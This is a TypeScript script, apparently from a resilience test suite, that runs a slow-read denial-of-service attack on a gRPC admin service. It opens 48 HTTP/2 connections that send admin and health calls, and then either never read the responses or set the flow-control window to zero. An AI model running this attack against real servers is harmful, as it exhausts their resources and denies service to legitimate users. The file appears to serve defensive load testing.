// An attack: an administrator asks for large answers and does not accept them. Half of the connections are not
// read at all. The others are read and answer pings, but never open the window for an answer.
import { setTimeout as delay } from 'node:timers/promises';
import { attack, shownOf } from './attack-orders.ts';
import { dial, RawCaller } from './raw-caller.ts';
import { callHeaders, Setting, unaryCall } from './raw-frame.ts';

const CONNECTIONS = 48;

/** The number of calls on each connection. */
const CALLS = 90;

const PATHS = [
  '/koi.admin.v1.AdminService/WatchCluster',
  '/koi.admin.v1.AdminService/WatchEvents',
  '/koi.admin.v1.AdminService/ListEvents',
  '/koi.admin.v1.AdminService/GetCluster',
  '/koi.admin.v1.AdminService/Explain',
  '/grpc.health.v1.Health/Watch',
].map((path) => callHeaders(path));

await attack(async ({ orders, end, count }) => {
  const shown = shownOf(orders.admin);
  const goOn = async (number: number) => {
    while (performance.now() < end) {
      try {
        const reads = number % 2 === 0;
        const values: Record<number, number> = reads ? { [Setting.initialWindowSize]: 0 } : {};
        const caller = new RawCaller(await dial(orders.target, shown), { reads, values });
        if (!reads) caller.socket.pause();
        count('connections');
        for (let n = 0; n < CALLS && !caller.socket.destroyed; n += 1) {
          caller.write(unaryCall(caller.nextStream(), PATHS[n % PATHS.length] ?? Buffer.alloc(0)));
          count('calls');
          // Slow enough that the calls are accepted, and stay open.
          await delay(20 * CONNECTIONS);
          if (performance.now() > end) return;
        }
        await Promise.race([caller.gone, delay(Math.max(0, end - performance.now()))]);
        caller.cut();
      } catch {
        count('refused');
        await delay(50);
      }
    }
  };
  await Promise.all(Array.from({ length: CONNECTIONS }, (_, n) => goOn(n)));
});
